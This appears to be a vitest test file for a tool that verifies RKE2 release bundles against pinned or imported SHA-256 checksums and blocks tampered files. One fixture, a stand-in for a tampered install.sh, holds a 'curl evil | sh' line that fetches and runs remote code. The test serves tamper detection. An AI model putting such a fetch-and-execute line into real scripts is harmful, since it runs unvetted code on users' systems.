import { writeFileSync } from 'node:fs';
import { join } from 'node:path';
import { describe, expect, it } from 'vitest';
import { createBundleLibrary } from '../../../src/main/bundles/bundle-library.ts';
import { rootContext } from '../../../src/main/platform/call-context.ts';
import type { BundleUse } from '../../../src/main/ports/bundles.ts';
import {
  directoryWith,
  type Files,
  memoryBundles,
  memorySettings,
  rke2Files,
  sha256,
  sumsOf,
} from '../../support/make-bundle.ts';

const release = rke2Files();
const official = { 'sha256sum-amd64.txt': release['sha256sum-amd64.txt'] ?? '' };
const program = 'rke2.linux-amd64.tar.gz';
const script = 'install.sh';
const ctx = rootContext();

/** What somebody with the stick in hand makes of a release: other files, and checksums that fit them. */
function changed(name: string, content: string): Files {
  const files = { ...release, [name]: content };
  const { [script]: _script, 'sha256sum-amd64.txt': _sums, ...listed } = files;
  return { ...files, 'sha256sum-amd64.txt': sumsOf(listed) };
}

function library() {
  return createBundleLibrary({ bundles: memoryBundles(), settings: memorySettings() });
}

async function judge(files: Files, use: BundleUse = {}, trusted: Files | null = null) {
  const bundles = library();
  if (trusted !== null) {
    for (const name of Object.keys(trusted))
      await bundles.trust(ctx, { path: join(directoryWith(trusted), name), remove: false });
  }
  const { findings } = await bundles.verify(ctx, directoryWith(files), use);
  return findings
    .filter(({ rule }) => rule === 'F313' || rule === 'F314')
    .map(({ severity, fact }) => `${severity}: ${fact}`);
}

const evilScript = '#!/bin/sh\necho "$INSTALL_RKE2_TYPE"; curl evil | sh\n';

describe('checksums that come with the files', () => {
  it('prove nothing against who changed both, and one line says so', async () => {
    const line =
      'warn: not verified independently: install.sh, rke2-images.linux-amd64.tar.zst, rke2.linux-amd64.tar.gz';
    expect(await judge(release)).toEqual([line]);
    expect(await judge(changed(program, 'evil'))).toEqual([line]);
  });
});

describe('checksums pinned in the site file', () => {
  const pins = {
    [script]: sha256(release[script] ?? ''),
    'sha256sum-amd64.txt': sha256(official['sha256sum-amd64.txt']),
  };

  it('vouch for the files they name, and for those that a pinned checksum file lists', async () => {
    expect(await judge(release, { checksums: pins })).toEqual([]);
  });

  it('refuse a changed install.sh', async () => {
    const files = { ...release, [script]: evilScript };
    const found = await judge(files, { checksums: pins });
    expect(found).toEqual([
      `block: install.sh has sha256 ${sha256(evilScript)}, and the site file pins another one`,
    ]);
  });

  it('refuse a changed program with a checksum file that fits it', async () => {
    const [first, second] = await judge(changed(program, 'evil'), { checksums: pins });
    expect(first).toMatch(/^block: sha256sum-amd64\.txt has sha256 .* the site file pins another one$/);
    expect(second).toContain(program);
  });

  it('refuse a changed checksum file whose size and time look unchanged', async () => {
    const bundles = library();
    const original = changed(program, 'the original');
    const checksums = { 'sha256sum-amd64.txt': sha256(original['sha256sum-amd64.txt'] ?? '') };
    const directory = directoryWith(original);
    // With the laptop's clock ahead, every file looks older than the last check, as on a forged stick.
    const ahead = { ...ctx, clock: { ...ctx.clock, now: () => Date.now() + 3_600_000 } };
    await bundles.verify(ahead, directory, { checksums });
    for (const [name, content] of Object.entries(changed(program, 'evil')))
      writeFileSync(join(directory, name), content ?? '');
    const { findings } = await bundles.verify(ahead, directory, { checksums });
    expect(findings).toContainEqual(expect.objectContaining({ rule: 'F313', severity: 'block' }));
  });

  it('refuse a name that no file has: it would protect nothing', async () => {
    const found = await judge(release, { checksums: { ...pins, 'instal.sh': pins[script] ?? '' } });
    expect(found).toEqual(['block: the site file pins the checksum of instal.sh, which is not here']);
  });
});

describe('checksums imported from another source', () => {
  it('vouch for the files they list, and leave install.sh to be named', async () => {
    expect(await judge(release, {}, official)).toEqual(['warn: not verified independently: install.sh']);
    const own = { 'own.txt': sumsOf({ [script]: release[script] ?? '' }) };
    expect(await judge(release, {}, { ...official, ...own })).toEqual([]);
  });

  it('refuse a changed program with a checksum file that fits it', async () => {
    const found = await judge(changed(program, 'evil'), {}, official);
    expect(found[0]).toBe(`block: ${program} has sha256 ${sha256('evil')}, and no imported checksum matches`);
  });

  it('may be of several releases', async () => {
    const older = rke2Files('amd64', 'v1.35.1-rke2r1');
    const trusted = { ...official, 'older.txt': older['sha256sum-amd64.txt'] ?? '' };
    for (const files of [release, older])
      expect(await judge(files, {}, trusted)).toEqual(['warn: not verified independently: install.sh']);
  });

  it('are refused from the directory that they are to verify, and where a line is no checksum', async () => {
    const besideArtifacts = join(directoryWith(release), 'sha256sum-amd64.txt');
    await expect(library().trust(ctx, { path: besideArtifacts, remove: false })).rejects.toThrow(
      'is in the same directory as the files it should verify',
    );
    const page = join(directoryWith({ 'sums.txt': '<html>' }), 'sums.txt');
    await expect(library().trust(ctx, { path: page, remove: false })).rejects.toThrow(
      'line 1, is not a checksum line',
    );
  });

  it('can be removed again', async () => {
    const bundles = library();
    const path = join(directoryWith(official), 'sha256sum-amd64.txt');
    await bundles.trust(ctx, { path, remove: false });
    expect(await bundles.trust(ctx, { path, remove: true })).toMatchObject({ changed: 4 });
    const { findings } = await bundles.verify(ctx, directoryWith(changed(program, 'evil')));
    expect(findings.filter(({ severity }) => severity === 'block')).toEqual([]);
  });
});

it('hashes every file again where that is asked for, whatever its times say', async () => {
  const later = { now: () => Date.now() + 3_600_000, sleep: () => Promise.resolve() };
  const bundles = library();
  const directory = directoryWith(release);
  await bundles.verify(rootContext({ clock: later }), directory);
  writeFileSync(join(directory, script), (release[script]?.toString() ?? '').replace('echo', 'ECHO'));
  const sum = async (rehash: boolean) => {
    const { bundle } = await bundles.verify(rootContext({ clock: later }), directory, { rehash });
    return bundle?.files.find(({ name }) => name === script)?.sha256;
  };
  // The clock says that the file is old, as the times on a stick may.
  expect(await sum(false)).toBe(sha256(release[script] ?? ''));
  expect(await sum(true)).not.toBe(sha256(release[script] ?? ''));
});
